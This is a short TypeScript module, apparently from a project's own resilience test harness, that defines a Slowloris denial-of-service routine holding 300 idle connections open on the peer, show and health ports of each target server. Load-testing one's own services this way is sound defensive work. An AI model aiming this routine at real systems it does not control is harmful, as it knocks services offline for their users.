import { HEALTH_PORT, SHOW_PORT } from '../../../src/model/protocol/local-api.ts'
import { PEER_PORT } from '../../../src/model/protocol/peer.ts'
import type { AttackSockets, AttackTarget } from './sockets.ts'

/** More than each of them takes. */
const CONNECTIONS = 300

/** All places of the ports for servers, nodes and probes are held, on every server, and nothing is said. */
export function runSlowloris(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const endpoints = servers.flatMap((host) =>
    [PEER_PORT, SHOW_PORT, HEALTH_PORT].map((port) => ({ host, port })),
  )
  return sockets.hold(endpoints, CONNECTIONS, true)
}
